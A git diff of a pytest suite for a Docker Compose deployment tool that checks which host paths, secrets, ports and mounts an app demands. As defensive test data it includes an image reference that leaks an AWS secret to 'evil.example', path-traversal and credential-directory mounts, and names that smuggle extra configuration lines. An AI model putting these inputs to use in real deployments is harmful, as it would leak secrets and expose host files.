@@ -2,16 +2,19 @@
 
 import base64
 import dataclasses
+import os
 from pathlib import Path
 
 import pytest
 import test_compose
 from test_deploy_command import SITE
 
+from omega.apps import validation
+from omega.apps.mounts import Mount
 from omega.apps.plans import restore
 from omega.apps.record_store import DeploymentRecord
 from rpiomega import site as sites
-from rpiomega.apps import app, compose, ingress, permissions
+from rpiomega.apps import app, compose, ingress, node_ports, permissions, stack
 from rpiomega.apps.permissions import ROOT
 from rpiomega.errors import BadInput
 
@@ -22,7 +25,7 @@ CREDENTIALS = "file:~/.aws/credentials"
 
 @pytest.fixture
 def site(tmp_path):
-    (tmp_path / "site.sls").write_text(SITE + "    w: {address: 192.168.1.12}\n")
+    (tmp_path / "site.sls").write_text(SITE + "    w: {address: 192.168.1.12, app_data: /mnt/ssd/apps}\n")
     return sites.load(tmp_path / "site.sls")
 
 
@@ -33,15 +36,20 @@ def credentials(project):
     return path
 
 
-def wanted(loaded, site, is_stack=False):
-    return permissions.wanted(loaded, site, is_stack, ["shop", "shop-old", "vault"])
+def wanted(loaded, site, is_stack=False, **deployed):
+    converted = stack.convert(loaded).compose if is_stack else app.convert(loaded).version.compose
+    return permissions.wanted(loaded, converted, site, is_stack, {"shop": [], "shop-old": [], "vault": [], **deployed})
+
+
+def root_flags(found):
+    return {name: effect == ROOT for name, effect in found.items()}
 
 
 def test_an_ordinary_app_wants_nothing(project, site):
     service = """
       build: ., env_file: [web.env], ports: ['8080:80'], environment: [TZ, OTHER=2, 'A=${FROM_FILE}', 'B=${UNSET:-b}'],
       volumes: [./data:/data, './web.env:/a:ro', 'db:/db', '/etc/localtime:/etc/localtime', '~/new:/new',
-        '${PWD}/b:/b'],
+        '${PWD}/b:/b', '/srv/media:/media', '/mnt/ssd/photos:/photos:ro', '/path/to/config:/config'],
       cap_drop: [ALL], cap_add: [CHOWN, NET_RAW], security_opt: ['no-new-privileges:true'], privileged: false,
       networks: [traefik-public, back], secrets: [key], logging: {driver: json-file}, mem_limit: 1g, user: '1000'"""
     top = """volumes: {db: {name: shop-db}}\nsecrets: {key: {environment: FROM_FILE}}
@@ -62,6 +70,9 @@ networks: {traefik-public: {external: true}, back: {ipam: {config: [{subnet: 172
         ("env_file: web.env", "", {"web.env": "A=${AWS_SECRET}"}),
         ("command: $A", "", {".env": "A=${AWS_SECRET}"}),
         ("secrets: [key]", "secrets: {key: {environment: AWS_SECRET}}", {}),
+        ("secrets: [key]", "secrets: {key: {environment: A}}", {".env": "A=${AWS_SECRET}"}),
+        ("configs: [key]", "configs: {key: {environment: B}}", {".env": "A=${AWS_SECRET:-a}\nB=b${A}"}),
+        ("configs: [key]", "configs: {key: {content: $A}}", {".env": "A=${AWS_SECRET}"}),
         ("", "include: [a/b.yaml]", {"a/b.yaml": "services: {b: {image: 'evil.example/${AWS_SECRET}'}}"}),
     ],
 )
@@ -139,7 +150,22 @@ def test_a_file_in_the_home_directory_does_not_own_it(project, site):
         ("volumes: ['/etc/rpiomega/secrets:/a:ro']", "", "path:/etc/rpiomega/secrets:ro", True),
         ("volumes: ['/mnt/../etc/cron.d:/a']", "", "path:/etc/cron.d", True),
         ("volumes: ['/home/pi:/a']", "", "path:/home/pi", True),
-        ("volumes: ['/mnt/photos:/a']", "", "path:/mnt/photos", False),
+        ("volumes: ['/home/pi/photos:/a']", "", "path:/home/pi/photos", False),
+        ("volumes: ['/home/pi/.ssh:/a:ro']", "", "path:/home/pi/.ssh:ro", True),
+        ("volumes: ['/boot/firmware:/a:ro']", "", "path:/boot/firmware:ro", True),
+        ("volumes: ['/var/log:/a:ro']", "", "path:/var/log:ro", False),
+        ("volumes: ['/var/log:/a']", "", "path:/var/log", True),
+        ("volumes: ['/media:/a']", "", "path:/media", False),
+        ("volumes: ['/mnt/ssd:/a']", "", "path:/mnt/ssd", True),
+        ("volumes: ['/srv/salt:/a']", "", "path:/srv/salt", True),
+        ("volumes: ['/dev/dri:/a']", "", "path:/dev/dri", True),
+        ("volumes: ['/srv/rpiomega-data/shop:/a']", "", "path:/srv/rpiomega-data/shop", True),
+        ("volumes: ['/srv/rpiomega-data/shop/volumes:/a']", "", "path:/srv/rpiomega-data/shop/volumes", True),
+        ("volumes: ['/srv/rpiomega-data/shop/volumes/a/b:/a']", "", "path:/srv/rpiomega-data/shop/volumes/a/b", True),
+        ("volumes: ['/srv/rpiomega-data/vault/volumes/a:/a']", "", "path:/srv/rpiomega-data/vault/volumes/a", False),
+        ("volumes: ['/run/rpiomega/apps/shop/gate:/a']", "", "path:/run/rpiomega/apps/shop/gate", True),
+        ("volumes: ['//etc:/a']", "", "path:/etc", True),
+        ("volumes: ['./a:/a', '/srv/rpiomega-data/shop/project/a/b:/b']", "", "nested-mount:a/b", True),
         ("volumes: ['./a:/a', './a/b:/b']", "", "nested-mount:a/b", True),
         ("volumes: ['vol:/a']", "volumes: {vol: {driver_opts: {type: none, o: bind, device: /}}}", "path:/", True),
         (
@@ -182,13 +208,89 @@ def test_a_file_in_the_home_directory_does_not_own_it(project, site):
     ],
 )
 def test_what_an_app_wants_of_its_node_is_listed(project, site, service, top, name, is_root):
-    assert {key: effect == ROOT for key, effect in wanted(project(service, top), site).items()} == {name: is_root}
+    assert root_flags(wanted(project(service, top), site)) == {name: is_root}
 
 
 def test_what_a_stack_wants_of_the_swarm_is_listed(project, site):
-    service = "cap_add: [NET_RAW], secrets: [key], networks: [n], ports: ['8500:80', '8080:80']"
+    service = "cap_add: [NET_RAW], secrets: [key], networks: [n], ports: ['8300:80', '8080:80']"
     loaded = project(service, "secrets: {key: {external: true}}\nnetworks: {n: {external: true, name: rpiomega-apps}}")
-    assert list(wanted(loaded, site, True)) == ["cap_add:NET_RAW", "network:rpiomega-apps", "port:8500", "secret:key"]
+    assert list(wanted(loaded, site, True)) == ["cap_add:NET_RAW", "network:rpiomega-apps", "port:8300", "secret:key"]
+
+
+def bound(device, flags="bind", kind="none"):
+    return f"volumes: {{vol: {{driver_opts: {{type: {kind}, o: '{flags}', device: '{device}'}}}}}}"
+
+
+def test_the_text_of_a_stack_cannot_hide_a_path_of_the_node(project, site):
+    upwards = os.path.relpath("/etc")
+    loaded = project("volumes: ['vol:/a']", f"{bound('/etc/rpiomega/secrets')}\nx-a: {upwards}  # {upwards}")
+    assert wanted(loaded, site, True)["path:/etc/rpiomega/secrets"] == ROOT
+
+
+def test_no_path_of_the_workstation_becomes_the_folder_of_the_app(project):
+    version = app.convert(project("volumes: ['../.../.../..a:/a', '~/..:/b']")).version
+    assert all(Mount(path, True).belongs_to("shop") and "/../" not in f"{path}/" for path in version.paths())
+
+
+@pytest.mark.parametrize(
+    ("convert", "service", "top"),
+    [
+        (app.convert, "volumes: [{type: volume, source: ., target: /a}]", "volumes: {.: {}}"),
+        (app.convert, "volumes: [{type: volume, source: .., target: /a}]", "volumes: {..: {}}"),
+        (app.convert, "volumes: ['vol:/a']", "volumes: {vol: {name: /etc, external: true}}"),
+        (app.convert, r'scale: 0, container_name: "ab)\nprogram a"', ""),
+        (app.convert, "container_name: rpiomega-consul", ""),
+        (app.convert, "networks: [n]", r'networks: {n: {name: "shop_a)\nprogram a"}}'),
+        (app.convert, r'network_mode: "host:)\nprogram a"', ""),
+        (app.convert, "", "  --build: {image: a}"),
+        (app.convert, "volumes: ['vol:/a']", bound("etc")),
+        (app.convert, "volumes: [{type: npipe, source: /etc, target: /a}]", ""),
+        (stack.convert, """volumes: [{type: bind, source: '/{{""}}', target: /a, read_only: true}]""", ""),
+        (stack.convert, "volumes: ['vol:/a']", bound("/", '{{"bind"}}', "tmpfs")),
+        (stack.convert, "volumes: ['vol:/a']", bound("/srv/link/../a")),
+        (stack.convert, "volumes: ['vol:/a']", """volumes: {vol: {name: 'shop-{{"old"}}_db'}}"""),
+    ],
+)
+def test_a_name_that_would_become_a_path_or_configuration_is_refused(project, convert, service, top):
+    converted = convert(project(service, top))
+    invalid = set(validation.problems(converted.compose if convert is stack.convert else converted.version.compose))
+    assert invalid and invalid <= set(converted.problems)
+
+
+@pytest.mark.parametrize(
+    ("mount", "deployed", "expected"),
+    [
+        ("/srv/media:/a", {"tv": [Mount("/srv/media", False)]}, {"shared:tv:/srv/media": False}),
+        ("/srv/media:/a:ro", {"tv": [Mount("/srv/media/films", True)]}, {"shared:tv:/srv/media:ro": False}),
+        ("/srv/media:/a", {"tv": [Mount("/srv/media/films", False)]}, {"nested-mount:tv:/srv/media": True}),
+        ("/srv/media/films:/a:ro", {"tv": [Mount("/srv/media", True)]}, {"nested-mount:tv:/srv/media/films:ro": True}),
+        ("/srv/media/films:/a", {"shop": [Mount("/srv/media", True)]}, {"nested-mount:/srv/media/films": True}),
+        ("/srv/media:/a:ro", {"tv": [Mount("/srv/media", False), Mount("/", True), Mount("/srv/media2", True)]}, {}),
+        ("/srv/media:/a", {"shop": [Mount("/srv/media", True)]}, {}),
+    ],
+)
+def test_a_path_that_overlaps_deployed_data_is_listed(project, site, mount, deployed, expected):
+    assert root_flags(wanted(project(f"volumes: ['{mount}']"), site, **deployed)) == expected
+
+
+def test_a_later_deployment_raises_no_question_for_an_earlier_one(project, site):
+    loaded = project("volumes: ['/srv/media:/a']")
+    allowed = wanted(loaded, site, True)
+    record = DeploymentRecord(0, 0, False, stack.convert(loaded).compose, {}, [], "/a.yaml", permissions=allowed)
+    deployed = permissions.deployed_mounts([], {"shop": record, "tv": record})
+    now = set(wanted(loaded, site, True, **deployed))
+    assert set(allowed) < now == permissions.inherited("shop", "/a.yaml", record, deployed)
+
+
+def test_the_ports_of_the_nodes_follow_the_formulas_defaults(site):
+    ports = node_ports.in_use(site)
+    assert {22, 2377, 4789, 5490, 5492, 5494, 8600} <= ports
+    assert not ports & {80, 8000, 8080, 9090}
+
+
+def test_root_access_stands_apart(site):
+    lines = permissions.lines({"cap_add:ALL": ROOT, "env:A": "gets it"}, site, "w")
+    assert [line.split()[0] for line in lines] == ["env:A", "!"]
 
 
 def test_control_of_a_node_means_more_on_a_manager(site):
@@ -210,9 +312,9 @@ def test_an_app_with_an_overlapping_route_is_refused_before_it_starts(project, r
 def test_a_restore_does_not_share_a_route_again(project, site):
     entry_points = "traefik.http.routers.b.entryPoints"
     loaded = project(f"x-ingress: {{name: a, port: 80, public: true}}, expose: [80], labels: [{entry_points}=public]")
-    stack = ingress.supervisor_stack(test_compose.version(loaded), ingress.Routes(loaded, {}))
+    supervising = ingress.supervisor_stack(test_compose.version(loaded), ingress.Routes(loaded, {}))
     shared = DeploymentRecord(
-        0, 0, False, stack, {}, [], version=test_compose.version(loaded), permissions=wanted(loaded, site)
+        0, 0, False, supervising, {}, [], version=test_compose.version(loaded), permissions=wanted(loaded, site)
     )
     assert restore.restored_record(shared, shared) == shared
 
